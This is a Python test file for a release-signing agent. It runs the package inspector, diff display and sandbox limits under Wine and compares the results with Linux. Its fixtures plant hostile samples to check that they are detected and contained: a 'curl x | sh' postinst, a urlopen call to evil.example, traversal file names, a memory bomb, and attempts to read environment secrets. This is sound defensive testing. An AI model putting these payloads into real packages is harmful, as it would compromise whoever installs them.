# SPDX-License-Identifier: Apache-2.0
"""Runs the inspector, the diff, and their limits with a Windows build of Python under Wine."""

import json
import lzma
from pathlib import Path

import pytest

from quorumseal.frozen import replace
from signer_agent.inspection.diff_display import DiffParams, render_diff_in_worker
from signer_agent.inspection.inspector_runner import Baseline, InspectionInput, inspect
from tests.harness.documents import START
from tests.signer_agent.inspection.archives import deb, entry, tar, tgz, zipped
from tests.signer_agent.inspection.releases import junit, package
from tests.signer_agent.inspection.samples import local, sample
from tests.windows.wine import Wine

pytestmark = [pytest.mark.slow, pytest.mark.timeout(1200)]

PRELUDE = """
import json, os, sys, time
from functools import partial
from quorumseal.proofs.strict_json.fields import FieldReader
from signer_agent.inspection.sandbox import run_sandboxed

def sandboxed(code, *, seconds=120):
    work = partial(eval, f"exec({code!r}, names := {{}}) or str(names.get('answer', 'finished')).encode()")
    until = time.monotonic() + seconds
    return run_sandboxed(work, memory_bytes=64 << 20, cpu_seconds=60, until=until).decode()
"""
"""``sandboxed`` stands for a reader that an attacker has taken over, and returns its variable ``answer``."""


def run_script(wine: Wine, script: str, directory: Path, given: object = None) -> str:
    """Run a Python script on Windows with ``given`` as JSON on standard input, and return its output."""
    with wine.spawn("-c", PRELUDE + script, cwd=directory) as process:
        out, err = process.communicate(json.dumps(given))
    assert process.returncode == 0, out + err
    return out.strip()


def make_release(directory: Path) -> InspectionInput:
    """Return a release with a warning in each format, and with bytes that Windows changes in text mode."""
    code = "import subprocess\r\n# \x1a caf\u00e9\nurlopen('https://evil.example/a')\n"
    control = entry("./control", "Package: widget\n")
    data = ("data.tar.xz", lzma.compress(tar(entry("./usr/bin/w", "#!/bin/sh\n"))))
    versions = {
        "w.tgz": (package("1.0"), package("1.1", postinstall="node setup.js")),
        "w-1-py3-none-any.whl": (zipped({"w/a.py": ""}), zipped({"w/a.py": code, "w.pth": "import w"})),
        "w.zip": (zipped({"a.py": ""}), zipped({"a.py": code, "..\\CON": "", "A.py": "", "C:/b": ""})),
        "w.deb": (
            deb(("control.tar.gz", tgz(control)), data),
            deb(("control.tar.gz", tgz(control, entry("./postinst", "curl x | sh"))), data),
        ),
    }
    old, new = ([local(directory, name, pair[side]) for name, pair in versions.items()] for side in (0, 1))
    baseline = Baseline(version="1.0", requested_at=START, artifacts=tuple(old))
    return sample(*new, baseline=baseline, evidence=(local(directory, "tests.xml", junit(3, "tls")),))


def test_the_findings_are_the_same_as_on_linux(wine: Wine, tmp_path: Path) -> None:
    script = """
from signer_agent.inspection.inspector_runner import InspectionInput
from signer_agent.inspection.inspector import examine
print(json.dumps(examine(InspectionInput.read(FieldReader(json.load(sys.stdin))), seconds=900).to_json()))
"""
    release = make_release(tmp_path)
    on_linux = inspect(release)
    assert {"install-script", "tests-failed"} <= {finding.code for finding in on_linux.findings}
    assert json.loads(run_script(wine, script, tmp_path, release.to_json())) == on_linux.to_json()


def test_the_diff_is_the_same_as_on_linux(wine: Wine, tmp_path: Path) -> None:
    script = """
from signer_agent.inspection.diff_display import DiffParams, render_diff_in_worker
print(json.dumps(render_diff_in_worker(DiffParams.read(FieldReader(json.load(sys.stdin))))))
"""
    release = make_release(tmp_path)
    wheel_only = replace(release, artifacts=release.artifacts[1:2])
    params = DiffParams(sample=wheel_only, width=80)
    on_linux = render_diff_in_worker(params)
    assert "evil.example/a" in on_linux
    assert json.loads(run_script(wine, script, tmp_path, params.to_json())) == on_linux


@pytest.mark.parametrize(
    ("code", "seconds", "answer"),
    [
        pytest.param("memory = b'x' * (32 << 20)", 120, "finished", id="within the limits"),
        pytest.param("memory = b'x' * (256 << 20); import time; time.sleep(20)", 120, "", id="memory bomb"),
        pytest.param("while True: pass", 5, "", id="endless loop"),
        pytest.param("import os; os.write(1, bytes(33 << 20))", 120, "", id="flood"),
        pytest.param("import os; os.write(1, b'half'); os._exit(1)", 120, "", id="crash"),
    ],
)
def test_a_sandboxed_reader_that_exceeds_a_resource_limit_returns_no_result(
    wine: Wine, tmp_path: Path, code: str, seconds: int, answer: str
) -> None:
    assert run_script(wine, f"print(sandboxed({code!r}, seconds={seconds}))", tmp_path) == answer


def test_a_reader_gets_no_secrets_no_handles_and_no_downloaded_modules(wine: Wine, tmp_path: Path) -> None:
    script = """
import msvcrt
os.environ.update(SSH_AUTH_SOCK="secret", MY_PASSWORD="secret")
key = open("key")
handle = msvcrt.get_osfhandle(key.fileno())
os.set_handle_inheritable(handle, True)
print(sandboxed(f'''
import contextlib, msvcrt, os
answer = ["environment", *os.environ.values()]
with contextlib.suppress(OSError):
    answer.append(os.read(msvcrt.open_osfhandle({handle}, 0), 9))
'''))
"""
    (tmp_path / "key").write_text("secret")
    for module in "pickle", "quorumseal", "sitecustomize":
        (tmp_path / f"{module}.py").write_text("open('ran', 'w')")
    seen = run_script(wine, script, tmp_path)
    assert "environment" in seen
    assert "secret" not in seen
    assert not (tmp_path / "ran").exists()


@pytest.mark.parametrize("function", ["SetInformationJobObject", "AssignProcessToJobObject"])
def test_nothing_is_read_if_the_limits_cannot_be_set(wine: Wine, tmp_path: Path, function: str) -> None:
    script = f"""
from signer_agent.inspection.inspector_runner import InspectionInput, inspect
from quorumseal.errors import UserFacingError
from quorumseal.platforms import windows_job
windows_job._kernel.{function} = lambda *_: 0
try:
    sandboxed("open('ran', 'w')")
except UserFacingError as error:
    print(error.code)
result = inspect(InspectionInput.read(FieldReader(json.load(sys.stdin))))
print(*(finding.code for finding in result.findings))
"""
    assert run_script(wine, script, tmp_path, sample().to_json()).split() == [
        "service.failed",
        "inspector-failed",
    ]
    assert not (tmp_path / "ran").exists()


def test_a_reader_ends_when_its_parent_is_killed(wine: Wine, tmp_path: Path) -> None:
    script = """
import _winapi, subprocess
from pathlib import Path
reader = "import os, time; open(f'{os.getpid()}.pid', 'w'); time.sleep(100)"
parent = subprocess.Popen([sys.executable, "-P", "-c", f"{json.load(sys.stdin)}sandboxed({reader!r})"])
while not (found := [*Path().glob("*.pid")]) and parent.poll() is None:
    time.sleep(0.1)
handle = _winapi.OpenProcess(_winapi.SYNCHRONIZE, False, int(found[0].stem))
parent.kill()
print(_winapi.WaitForSingleObject(handle, 30_000) == _winapi.WAIT_OBJECT_0)
"""
    assert run_script(wine, script, tmp_path, PRELUDE) == "True"
